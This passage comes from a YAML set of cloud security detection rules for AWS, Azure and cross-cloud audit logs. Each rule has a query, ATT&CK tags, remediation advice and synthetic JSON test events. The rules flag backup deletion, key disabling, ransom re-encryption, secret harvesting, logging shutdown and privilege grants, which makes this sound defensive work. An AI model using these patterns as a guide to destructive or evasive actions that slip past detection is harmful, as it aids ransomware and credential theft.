          - '{"eventSource":"ec2.amazonaws.com","eventName":"DeleteVolume","userIdentity":{"userName":"alice","type":"AssumedRole"}}'
        alarms: []

  - id: aws-backups-removed
    version: 1
    title: AWS backups deleted or turned off
    description: >-
      Ransom attacks remove snapshots, versions and protection against deletion before they destroy the data. Confirm the change, and copy
      the remaining backups to another account.
    severity: medium
    attack: [T1490, T1485]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (DeleteBackupVault, DeleteBackupPlan,
      DeleteRecoveryPoint, DeleteBackupVaultLockConfiguration, DeleteBucketReplication, DeleteDBInstanceAutomatedBackup) or (event.code in
      (DeleteSnapshot, DeleteDBSnapshot, DeleteDBClusterSnapshot, DeleteBackup, DeregisterImage) and (labels.userIdentity.type in
      (IAMUser, Root, FederatedUser) or user.name starts_with AWSReservedSSO_ or user_agent.original like ("*aws-cli/*",
      "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or labels.sessionCredentialFromConsole == true)) or (event.code ==
      PutBucketVersioning and (labels.requestParameters.VersioningConfiguration.Status == Suspended or
      labels.requestParameters.VersioningConfiguration.MfaDelete == Disabled)) or (event.code in (ModifyDBInstance, ModifyDBCluster) and
      (labels.requestParameters.backupRetentionPeriod == 0 or labels.requestParameters.deletionProtection == false)))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketVersioning","userIdentity":{"userName":"alice"},"requestParameters":{"VersioningConfiguration":{"Status":"Suspended"}}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketVersioning","userIdentity":{"userName":"alice"},"requestParameters":{"VersioningConfiguration":{"Status":"Enabled"}}}'
        alarms: []

  - id: aws-key-made-unusable
    version: 1
    title: AWS encryption key disabled, or taken out of your control
    description: >-
      Data that the key encrypts becomes unreadable without it. Cancel the deletion during the waiting period, and check the policy and
      origin of the key.
    severity: medium
    attack: [T1486, T1485]
    where: >-
      event.dataset == aws.cloudtrail and service.name == kms.amazonaws.com and (event.code in (ScheduleKeyDeletion, DisableKey,
      DeleteImportedKeyMaterial, ImportKeyMaterial, DisconnectCustomKeyStore) or labels.requestParameters.bypassPolicyLockoutSafetyCheck
      == true or (event.code in (CreateKey, PutKeyPolicy) and (labels.requestParameters matches
      "\"Allow\"[^{}]*\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"" or labels.requestParameters matches
      "\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"[\\s\\]}]*,[^{}]*\"Allow\"") and not labels.requestParameters
      contains Condition))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"kms.amazonaws.com","eventName":"ScheduleKeyDeletion","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"kms.amazonaws.com","eventName":"CancelKeyDeletion","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-objects-encrypted-for-ransom
    version: 1
    title: S3 objects re-encrypted, or a ransom note stored
    description: >-
      AWS does not keep a key that the caller supplies, so only the caller can read objects that were copied with one. Revoke the
      credentials, and restore earlier versions.
    severity: high
    attack: [T1486]
    where: >-
      event.dataset == aws.cloudtrail and ((event.code == CopyObject and (labels.additionalEventData.SSEApplied == SSE_C or
      labels.requestParameters contains "x-amz-server-side-encryption-customer-algorithm")) or (event.code == PutObject and
      labels.requestParameters.key like ("*ransom*note*", "*ransom.txt", "*how*to*decrypt*", "*recover*your*files*",
      "*files*encrypted*.txt")))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"CopyObject","userIdentity":{"userName":"alice"},"additionalEventData":{"SSEApplied":"SSE_C"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"CopyObject","userIdentity":{"userName":"alice"},"additionalEventData":{"SSEApplied":"SSE_S3"}}'
        alarms: []

  - id: aws-many-deletions
    version: 1
    title: Many AWS objects or resources deleted by hand
    description: >-
      A person or a long-lived key deleted or stopped twenty or more things within minutes. Confirm the cleanup, or revoke the credentials
      at once.
    severity: medium
    attack: [T1485, T1489]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and event.code like ("Delete*", "Terminate*", "Stop*") and
      (labels.userIdentity.type in (IAMUser, Root, FederatedUser) or user.name starts_with AWSReservedSSO_ or user_agent.original like
      ("*aws-cli/*", "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or labels.sessionCredentialFromConsole == true)
    key: [user.name?]
    threshold: 20
    window_seconds: 600
    examples:
      - lines:
          - repeat: 20
            line: '{"eventSource":"s3.amazonaws.com","eventName":"DeleteObject","userIdentity":{"userName":"alice"},"userAgent":"aws-cli/2.30"}'
        alarms: ['alice']
      - lines:
          - repeat: 20
            line: '{"eventSource":"s3.amazonaws.com","eventName":"DeleteObject","userIdentity":{"userName":"alice","type":"AssumedRole"}}'
        alarms: []

  - id: aws-instances-stopped
    version: 1
    title: AWS instances stopped or terminated by hand
    description: >-
      This interrupts a service, and termination also destroys the evidence on the disks. Confirm it with the owner of the instances.
    severity: low
    attack: [T1529, T1578.003]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and event.code in (StopInstances, TerminateInstances, StopDBInstance,
      StopDBCluster) and (labels.userIdentity.type in (IAMUser, Root, FederatedUser) or user.name starts_with AWSReservedSSO_ or
      user_agent.original like ("*aws-cli/*", "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or
      labels.sessionCredentialFromConsole == true)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"TerminateInstances","userIdentity":{"userName":"alice"},"userAgent":"aws-cli/2.30"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"TerminateInstances","userIdentity":{"userName":"alice","invokedBy":"autoscaling.amazonaws.com"}}'
        alarms: []

  - id: aws-access-removed
    version: 1
    title: AWS user, credential or account removed
    description: >-
      Intruders lock out administrators, and delete their own users afterwards. Confirm the removal with the owner.
    severity: low
    attack: [T1531]
    where: >-
      event.dataset == aws.cloudtrail and service.name in (iam.amazonaws.com, organizations.amazonaws.com, account.amazonaws.com,
      sso.amazonaws.com) and labels.automatic != true and (event.code in (DeleteUser, DeleteLoginProfile, DeleteAccessKey, DeleteGroup,
      RemoveUserFromGroup, DeleteAccountAssignment, CloseAccount) or (event.code == UpdateAccessKey and labels.requestParameters.status ==
      Inactive))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"DeleteLoginProfile","userIdentity":{"userName":"alice"},"requestParameters":{"userName":"bob"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"UpdateAccessKey","userIdentity":{"userName":"alice"},"requestParameters":{"status":"Active"}}'
        alarms: []

  - id: aws-costly-instances
    version: 1
    title: Costly AWS instances requested, or a launch denied
    description: >-
      Miners start large or accelerated instances, many at once, and try until a request passes. Confirm the launch, and look for
      instances in all regions.
    severity: medium
    attack: [T1496.001, T1578.002]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and event.code in (RunInstances, RequestSpotInstances,
      RequestSpotFleet, CreateFleet) and (labels.errorCode like ("*AccessDenied*", "*Unauthorized*") or labels.errorCode like
      "*LimitExceeded" or labels.requestParameters matches
      "(?i)\"instanceType\":\"((p|g|dl|inf|trn|f|vt)[0-9]|[a-z0-9-]+\\.(metal|[0-9]{2}xlarge))|\"maxCount\":[0-9]{2}")
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"RunInstances","userIdentity":{"userName":"alice"},"requestParameters":{"instanceType":"p4d.24xlarge"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"RunInstances","userIdentity":{"userName":"alice"},"requestParameters":{"instanceType":"t3.small","maxCount":2}}'
        alarms: []

  - id: aws-models-used
    version: 1
    title: Bedrock models enabled, or called with a long-lived key
    description: >-
      Stolen keys are resold for access to language models, at your cost. Confirm the use with the owner of the key, and check the bill.
    severity: low
    attack: [T1496.004]
    where: >-
      event.dataset == aws.cloudtrail and service.name == bedrock.amazonaws.com and (event.code in (PutFoundationModelEntitlement,
      PutUseCaseForModelAccess, CreateFoundationModelAgreement) or (event.code like ("InvokeModel*", "Converse*") and
      (labels.userIdentity.type in (IAMUser, Root) or labels.errorCode like ("*AccessDenied*", "*Unauthorized*"))))
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"bedrock.amazonaws.com","eventName":"InvokeModel","userIdentity":{"userName":"alice","type":"IAMUser"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"bedrock.amazonaws.com","eventName":"InvokeModel","userIdentity":{"userName":"alice","type":"AssumedRole"}}'
        alarms: []

  - id: aws-domain-transferred
    version: 1
    title: Route 53 domain unlocked or redirected
    description: >-
      Whoever gets the domain or its name servers gets its mail and web traffic. Cancel the transfer and lock the domain unless the move
      was planned.
    severity: high
    attack: [T1584.001, T1565]
    where: >-
      event.dataset == aws.cloudtrail and event.code like (DisableDomainTransferLock, TransferDomainToAnotherAwsAccount,
      RetrieveDomainAuthCode, UpdateDomainNameservers)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"route53domains.amazonaws.com","eventName":"DisableDomainTransferLock","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"route53domains.amazonaws.com","eventName":"EnableDomainTransferLock","userIdentity":{"userName":"alice"}}'
        alarms: []

  # azure.yaml
  - id: azure-command-on-machine
    version: 1
    title: Command or script sent to an Azure machine or cluster
    description: >-
      Run commands and extensions act as root or SYSTEM, without a login on the machine. Confirm the script with the caller.
    severity: medium
    attack: [T1651]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and (event.code like ("*/runCommand/action", "*/runCommands/write") or
      (event.code like ("*/virtualMachines/extensions/write", "*/virtualMachineScaleSets/extensions/write", "*/machines/extensions/write",
      "*/containers/exec/action") and (not user.name like "????????-????-*" or labels.resourceId like ("*CustomScript*", "*VMAccess*"))))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Compute/virtualMachines/runCommand/action"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Compute/virtualMachines/start/action"},"caller":"alice@corp.example"}'
        alarms: []

  - id: azure-machine-console-opened
    version: 1
    title: Console or shareable link opened for an Azure machine
    description: >-
      The serial console and a Bastion link bypass the network rules of the machine. Confirm that the caller administers it, and delete
      links that are not needed.
    severity: medium
    attack: [T1021.008]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and event.code like ("*/serialPorts/connect/action",
      "*/bastionHosts/createShareableLinks/action")
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.SerialConsole/serialPorts/connect/action"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Network/bastionHosts/write"},"caller":"alice@corp.example"}'
        alarms: []

  - id: azure-automation-changed
    version: 1
    title: Azure runbook, function or workflow changed by a person
    description: >-
      This code runs with a managed identity, on a schedule or when a webhook is called. Read it, and check the roles of the identity.
    severity: low
    attack: [T1648, T1546]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and event.code like ("*/automationAccounts/runbooks/*write",
      "*/runbooks/publish/action", "*/automationAccounts/webhooks/write", "*/automationAccounts/webhooks/action",
      "*/automationAccounts/jobs/write", "*/automationAccounts/jobSchedules/write", "*/automationAccounts/write",
      "*/sites/functions/write", "Microsoft.Logic/workflows/write", "*/deploymentScripts/write") and not user.name like "????????-????-*"
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Automation/automationAccounts/runbooks/write"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Automation/automationAccounts/runbooks/read"},"caller":"alice@corp.example"}'
        alarms: []

  - id: azure-keys-read
    version: 1
    title: Keys of an Azure service read by a person
    description: >-
      These keys give full access to the data or cluster, without a login or MFA. Confirm the need, or rotate them.
    severity: low
    attack: [T1552, T1555.006]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and event.code like ("*/listKeys/action", "*/regenerateKey/action",
      "*/regenerateKeys/action", "*/listAccountSas/action", "*/listConnectionStrings/action", "*/listCredentials/action",
      "*/listClusterAdminCredential/action", "*/publishxml/action", "*/listSecrets/action") and not user.name like "????????-????-*"
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Storage/storageAccounts/listKeys/action"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Storage/storageAccounts/listKeys/action"},"caller":"00000000-0000-0000-0000-000000000001"}'
        alarms: []

  - id: azure-access-extended
    version: 1
    title: Azure role, vault policy or federated credential changed
    description: >-
      Another identity can use the resource, or a role allows more than before. Check who benefits, and compare the change with a request.
    severity: low
    attack: [T1098.003, T1098.001]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and event.code like ("*/roleAssignments/write",
      "*/roleDefinitions/write", "*/vaults/accessPolicies/write", "*/federatedIdentityCredentials/write",
      "*/registrationAssignments/write", "Microsoft.Sql/servers/administrators/write", "*/sshPublicKeys/write")
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.KeyVault/vaults/accessPolicies/write"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Authorization/roleAssignments/delete"},"caller":"alice@corp.example"}'
        alarms: []

  - id: azure-defense-removed
    version: 1
    title: Azure alert, policy, lock or Defender plan removed
    description: >-
      Attacks on these resources may go unreported or unhindered. Restore the setting unless the change was planned, and review what the
      caller did next.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and (event.code like ("*/alertsSuppressionRules/write",
      "*/alertRules/delete", "*/activityLogAlerts/delete", "*/metricAlerts/delete", "*/scheduledQueryRules/delete",
      "*/actionGroups/delete", "*/dataConnectors/delete", "Microsoft.OperationalInsights/workspaces/delete",
      "Microsoft.EventHub/*/eventhubs/delete", "*/networkWatchers/delete", "*/flowLogs/delete", "*/policyAssignments/delete",
      "*/policyExemptions/write", "*/locks/delete", "*/securityContacts/delete") or (event.code like "Microsoft.Security/pricings/write"
      and labels.body contains Free))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Security/pricings/write"},"caller":"alice@corp.example","properties":{"requestbody":"{\"pricingTier\": \"Free\"}"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Security/pricings/write"},"caller":"alice@corp.example","properties":{"requestbody":"{\"pricingTier\": \"Standard\"}"}}'
        alarms: []

  - id: azure-firewall-opened
    version: 1
    title: Azure firewall removed, or opened to the internet
    description: >-
      More addresses can reach the machines or databases behind it. Narrow the rule, and check the flow logs for connections.
    severity: medium
    attack: [T1686.001]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and (event.code like ("*/azureFirewalls/delete",
      "*/firewallPolicies/delete", "*/ruleCollectionGroups/delete", "*/networkSecurityGroups/delete",
      "*/*WebApplicationFirewallPolicies/delete") or (event.code like "*/securityRules/write" and labels.body like "*\"Allow\"*" and
      labels.body like "*Inbound*" and labels.body matches "(?i)\"sourceAddressPrefix\":\\s*\"(\\*|Internet|Any|0\\.0\\.0\\.0/0)\"") or
      (event.code like "*/firewallRules/write" and labels.body contains "255.255.255.255"))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Network/networkSecurityGroups/securityRules/write"},"caller":"alice@corp.example","properties":{"requestbody":"{\"access\": \"Allow\", \"direction\": \"Inbound\", \"sourceAddressPrefix\": \"*\"}"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Network/networkSecurityGroups/securityRules/write"},"caller":"alice@corp.example","properties":{"requestbody":"{\"access\": \"Deny\", \"direction\": \"Inbound\", \"sourceAddressPrefix\": \"*\"}"}}'
        alarms: []

  - id: azure-data-exposed
    version: 1
    title: Azure disk, database or container made available for download
    description: >-
      Anyone with the link, or anyone at all, can copy the data. Revoke the access unless the export was planned.
    severity: medium
    attack: [T1537, T1530]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and ((event.code like ("*/disks/beginGetAccess/action",
      "*/snapshots/beginGetAccess/action", "*/databases/export/action") and not labels.resourceId like "*AzureBackup*") or (event.code
      like "Microsoft.Storage/*/write" and labels.body matches
      "(?i)\"allowBlobPublicAccess\":\\s*true|\"publicAccess\":\\s*\"(Blob|Container)\""))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Compute/disks/beginGetAccess/action"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Storage/storageAccounts/write"},"caller":"alice@corp.example","properties":{"requestbody":"{\"allowBlobPublicAccess\": false}"}}'
        alarms: []

  - id: azure-traffic-captured
    version: 1
    title: Azure network traffic captured
    description: >-
      A capture records the packets of a machine or gateway, including unencrypted credentials. Confirm it with the network team.
    severity: medium
    attack: [T1040]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and event.code like ("*/packetCaptures/write",
      "*/startPacketCapture/action", "*/virtualNetworkTaps/write")
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Network/networkWatchers/packetCaptures/write"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Network/networkWatchers/packetCaptures/delete"},"caller":"alice@corp.example"}'
        alarms: []

  - id: azure-backups-removed
    version: 1
    title: Azure backups or key vault deleted
    description: >-
      Ransom attacks remove backups, keys and protection against deletion before they destroy the data. Confirm the change, and recover
      what is still soft-deleted.
    severity: medium
    attack: [T1490, T1485]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and (event.code like ("Microsoft.RecoveryServices/*/delete",
      "Microsoft.DataProtection/*/delete", "Microsoft.KeyVault/vaults/delete", "Microsoft.KeyVault/*/purge/action",
      "*/immutabilityPolicies/delete") or (event.code like ("*/snapshots/delete", "*/restorePointCollections/delete") and not user.name
      like "????????-????-*") or (event.code like "*/blobServices/write" and labels.body matches
      "(?i)RetentionPolicy\":\\s*\\{\\s*\"enabled\":\\s*false"))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.RecoveryServices/vaults/backupPolicies/delete"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Compute/snapshots/delete"},"caller":"00000000-0000-0000-0000-000000000001"}'
        alarms: []

  - id: azure-resources-deleted
    version: 1
    title: Azure data store, machine or resource group deleted by a person
    description: >-
      Its data is lost unless a backup exists. Confirm the deletion, and revoke the sessions of the caller at once if it was not planned.
    severity: low
    attack: [T1485, T1578.003]
    where: >-
      event.dataset == azure.activity and not tags has same_attempt and event.code like ("*/resourceGroups/delete",
      "*/storageAccounts/delete", "*/blobServices/containers/delete", "*/servers/delete", "*/databases/delete",
      "*/databaseAccounts/delete", "*/virtualMachines/delete", "*/disks/delete", "*/managedClusters/delete") and not user.name like
      "????????-????-*"
    key: [user.name?]
    examples:
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Storage/storageAccounts/delete"},"caller":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"eventTimestamp":"2026-12-01T10:00:00Z","operationName":{"value":"Microsoft.Network/publicIPAddresses/delete"},"caller":"alice@corp.example"}'
        alarms: []

  - id: azure-secrets-read
    version: 1
    title: Many secrets read from Azure Key Vault
    description: >-
      One caller read or backed up ten or more secrets or keys within minutes. Add an exception if it deploys them; otherwise revoke its
      access and rotate the secrets.
    severity: medium
    attack: [T1555.006]
    where: event.dataset == azure.keyvault and event.code in (SecretGet, SecretBackup, KeyBackup, CertificateBackup)
    key: [user.name?]
    distinct: labels.object
    threshold: 10
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: '{"category":"AuditEvent","operationName":"SecretGet","resourceId":"/vaults/v","identity":{"claim":{"upn":"alice@corp.example"}},"properties":{"id":"s{n}"}}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 10
            line: '{"category":"AuditEvent","operationName":"SecretGet","resourceId":"/vaults/v","identity":{"claim":{"upn":"alice@corp.example"}},"properties":{"id":"s"}}'
        alarms: []

  # cloud.yaml
  - id: cloud-logging-disabled
    version: 1
    title: Cloud audit logging stopped or deleted
    description: >-
      A trail, log sink, diagnostic setting or log stream was stopped or deleted, so later activity may go unrecorded. Restore it, then
      review what the account did before and after the change.
    severity: high
    attack: [T1685.002]
    where: >-
      event.action == logging_disabled and event.outcome == success and event.dataset in (aws.cloudtrail, azure.activity, gcp.audit,
      github.audit, m365.audit, okta.system)
    key: [event.dataset, user.name?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"cloudtrail.amazonaws.com","eventName":"StopLogging","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9"}'
          - '{"time":"2026-12-01T10:00:01Z","category":"Administrative","operationName":"MICROSOFT.INSIGHTS/DIAGNOSTICSETTINGS/DELETE","resourceId":"/SUBSCRIPTIONS/S-1","resultType":"Success","identity":{"claims":{"appid":"app-1"}}}'
          - '{"timestamp":"2026-12-01T10:00:02Z","protoPayload":{"methodName":"google.logging.v2.ConfigServiceV2.DeleteSink","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
          - '{"CreationTime":"2026-12-01T10:00:03","Operation":"Set-AdminAuditLogConfig","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"UnifiedAuditLogIngestionEnabled","Value":"False"}]}'
        alarms: ['aws.cloudtrail alice', 'azure.activity app-1', 'gcp.audit alice@corp.example', 'm365.audit alice@corp.example']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"cloudtrail.amazonaws.com","eventName":"StopLogging","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","errorCode":"AccessDenied"}'
          - '{"eventTime":"2026-12-01T10:00:01Z","eventSource":"cloudtrail.amazonaws.com","eventName":"StartLogging","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9"}'
          - '{"CreationTime":"2026-12-01T10:00:03","Operation":"Set-AdminAuditLogConfig","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"UnifiedAuditLogIngestionEnabled","Value":"True"}]}'
        alarms: []

  - id: cloud-mfa-removed
    version: 2
    title: Multi-factor authentication removed
    description: >-
      A second factor was removed from an account, or an organization no longer requires one. Confirm the change with the account owner
      through another channel, and check which factors were added afterwards.
    severity: medium
    attack: [T1556.006]
    where: >-
      event.action == mfa_removed and event.outcome == success and event.dataset in (aws.cloudtrail, azure.audit, gcp.audit, github.audit,
      google.workspace, m365.audit, okta.system)
    key: [event.dataset, user.name?, destination.user.name?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"DeactivateMFADevice","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"bob"}}'
          - '{"published":"2026-12-01T10:00:01Z","eventType":"user.mfa.factor.reset_all","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"},"target":[{"type":"User","alternateId":"bob@corp.example"}]}'
        alarms: ['aws.cloudtrail alice bob', 'okta.system alice@corp.example bob@corp.example']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"EnableMFADevice","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9"}'
          - '{"published":"2026-12-01T10:00:01Z","eventType":"user.mfa.factor.deactivate","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"FAILURE"}}'
        alarms: []

  - id: cloud-admin-granted
    version: 1
    title: Privileged cloud role granted
    description: >-
      An account has gained administrative rights in a cloud account, directory or organization. Find out who granted them and why. If the
      change is not authorized, revert it and review the activity of both accounts.
    severity: high
    attack: [T1098.003]
    # The two IDs are those of the Azure roles Owner and User Access Administrator.
    where: >-
      event.action == role_granted and event.outcome == success and ((event.dataset in (aws.cloudtrail, azure.activity, azure.audit,
      github.audit, m365.audit, okta.system) and labels.role like ("*admin*", "*/IAMFullAccess")) or (event.dataset == azure.activity and
      labels.body like ("*8e3af657-a8ff-443c-a75c-2fe8c4bcb635*", "*18d7d88d-d35e-4fb5-a5c3-7773c20a72d9*")) or (event.dataset ==
      gcp.audit and (labels.role matches "(?i)owner|editor|admin" or labels.role__2 matches "(?i)owner|editor|admin" or labels.role__3
      matches "(?i)owner|editor|admin" or labels.role__4 matches "(?i)owner|editor|admin" or labels.role__5 matches
      "(?i)owner|editor|admin")))
    key: [event.dataset, user.name?, destination.user.name?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"AttachUserPolicy","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"mallory","policyArn":"arn:aws:iam::aws:policy/AdministratorAccess"}}'
          - '{"activityDateTime":"2026-12-01T10:00:01Z","activityDisplayName":"Add member to role","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"userPrincipalName":"mallory@corp.example","modifiedProperties":[{"displayName":"Role.DisplayName","newValue":"\"Global Administrator\""}]}]}'
          - '{"timestamp":"2026-12-01T10:00:02Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"ADD","role":"roles/owner","member":"user:mallory@mail.example"}]}}}}'
        alarms: ['aws.cloudtrail alice mallory', 'azure.audit alice@corp.example mallory@corp.example', 'gcp.audit alice@corp.example user:mallory@mail.example']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"AttachUserPolicy","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"policyArn":"arn:aws:iam::aws:policy/ReadOnlyAccess"}}'
          - '{"activityDateTime":"2026-12-01T10:00:01Z","activityDisplayName":"Add member to role","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"userPrincipalName":"mallory@corp.example","modifiedProperties":[{"displayName":"Role.DisplayName","newValue":"\"Directory Readers\""}]}]}'
          - '{"timestamp":"2026-12-01T10:00:02Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"REMOVE","role":"roles/owner","member":"user:bob@corp.example"}]}}}}'
        alarms: []

  - id: cloud-federation-changed
    version: 1
    title: Identity provider or federation settings changed
    description: >-
      Whoever controls a trusted identity provider can sign in as any user. Verify the issuer and the signing certificate against the
      change request.
    severity: high
    attack: [T1484.002]
    where: >-
      event.action == federation_changed and event.outcome == success and event.dataset in (aws.cloudtrail, azure.audit, github.audit,
      m365.audit, okta.system)
    key: [event.dataset, user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Set domain authentication","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['azure.audit alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Set domain authentication","result":"failure","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
          - '{"activityDateTime":"2026-12-01T10:00:01Z","activityDisplayName":"Update user","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: cloud-credential-added
    version: 1
    title: Long-lived credential added to a cloud application
    description: >-
      A new secret, certificate, service account key or API token keeps working after passwords are reset. Confirm that the owner of the
      application created it.
    severity: low
    attack: [T1098.001]
    where: >-
      event.action == credential_added and event.outcome == success and event.dataset in (azure.audit, gcp.audit, m365.audit, okta.system)
      and not user.name == "Managed Service Identity"
    key: [event.dataset, user.name?]
    examples:
      - lines:
